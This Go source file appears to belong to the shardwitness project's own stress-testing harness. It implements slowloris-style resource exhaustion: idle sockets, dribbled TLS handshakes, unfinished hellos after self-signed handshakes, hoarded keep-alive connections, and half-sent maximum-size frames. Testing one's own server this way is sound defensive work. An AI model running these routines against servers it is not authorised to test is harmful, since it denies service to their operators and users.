package attack

import (
	"context"
	"crypto/ed25519"
	"crypto/rand"
	"crypto/tls"
	"crypto/x509"
	"io"
	"math/big"
	"net"
	"time"

	"github.com/shardwitness/shardwitness/internal/protocol/codec"
	"github.com/shardwitness/shardwitness/internal/protocol/trust"
	"github.com/shardwitness/shardwitness/internal/wire"
)

// These attacks take up a server's connections, and the memory behind each.

// idle connects and says nothing.
func idle(ctx context.Context, c *caller) {
	conn, err := c.connect(ctx, c.target)
	if err != nil {
		return
	}
	defer conn.Close()
	awaitHangUp(conn)
}

// slowHandshake begins TLS and goes on a byte at a time, so that it never looks idle.
func slowHandshake(ctx context.Context, c *caller) {
	conn, err := c.connect(ctx, c.target)
	if err != nil {
		return
	}
	defer conn.Close()
	// A handshake record of 16 KiB, which begins a ClientHello of 60 KiB.
	if c.send(ctx, conn, []byte{22, 3, 1, 0x40, 0, 1, 0, 0xf0, 0}) {
		dribble(ctx, conn)
	}
}

// stranger goes through TLS with a key of its own making, which costs the server a
// signature, and then never finishes its Hello. One in four hangs up and calls again instead.
func stranger(ctx context.Context, c *caller) {
	raw, err := c.connect(ctx, c.target)
	if err != nil {
		return
	}
	defer raw.Close()
	conn := tls.Client(raw, &tls.Config{
		InsecureSkipVerify: true,
		NextProtos:         []string{"shardwitness/2"},
		Certificates:       []tls.Certificate{selfMadeCertificate()},
	})
	if conn.Handshake() != nil || c.number%4 == 0 {
		return
	}
	c.sendUnfinished(ctx, conn, wire.KindHello, 1<<20)
}

func selfMadeCertificate() tls.Certificate {
	public, private, err := ed25519.GenerateKey(nil)
	must(err)
	template := &x509.Certificate{SerialNumber: big.NewInt(1), NotAfter: time.Now().Add(MaxDuration)}
	der, err := x509.CreateCertificate(rand.Reader, template, template, public, private)
	must(err)
	return tls.Certificate{Certificate: [][]byte{der}, PrivateKey: private}
}

// hoard connects with a good key, and does just enough to keep the connection.
func hoard(ctx context.Context, c *caller) {
	key, isServer := c.anyKey()
	conn, err := c.greet(ctx, c.target, key)
	if err != nil {
		return
	}
	defer conn.Close()
	go c.drain(conn)
	signOfLife := wire.AppendFrame(nil, &wire.Ping{})
	if isServer {
		signOfLife = wire.AppendFrame(nil, &wire.AskStatus{})
	}
	for c.send(ctx, conn, signOfLife) {
		sleep(ctx, keepAliveEvery)
	}
}

// halfFrame connects with a good key, and never finishes the largest frame that it may send.
func halfFrame(ctx context.Context, c *caller) {
	key, isServer := c.anyKey()
	conn, err := c.greet(ctx, c.target, key)
	if err != nil {
		return
	}
	defer conn.Close()
	if isServer || c.number%4 == 0 {
		c.sendUnfinished(ctx, conn, wire.KindClusterFile, trust.MaxClusterSize)
	} else {
		kind, size := c.target.largestOffer()
		c.sendUnfinished(ctx, conn, kind, size)
	}
}

// sendUnfinished sends nearly all of a frame, which the server has to keep in memory, and dribbles the rest.
func (c *caller) sendUnfinished(ctx context.Context, conn net.Conn, kind wire.Kind, size int) {
	const piece = 16 << 10
	if !c.send(ctx, conn, append(codec.U32(nil, uint32(size)), byte(kind))) {
		return
	}
	zeros := make([]byte, piece)
	for left := size; left >= 2*piece; left -= piece {
		if !c.send(ctx, conn, zeros) {
			return
		}
	}
	dribble(ctx, conn)
}

func dribble(ctx context.Context, conn net.Conn) {
	for sleep(ctx, dribbleEvery) {
		if _, err := conn.Write([]byte{0}); err != nil {
			return
		}
	}
}

// awaitHangUp has a small buffer, since thousands wait in it at once.
func awaitHangUp(conn io.Reader) {
	var buffer [256]byte
	for {
		if _, err := conn.Read(buffer[:]); err != nil {
			return
		}
	}
}

// must is for steps that have no input from outside, and so fail only by a mistake in this package.
func must(err error) {
	if err != nil {
		panic(err)
	}
}
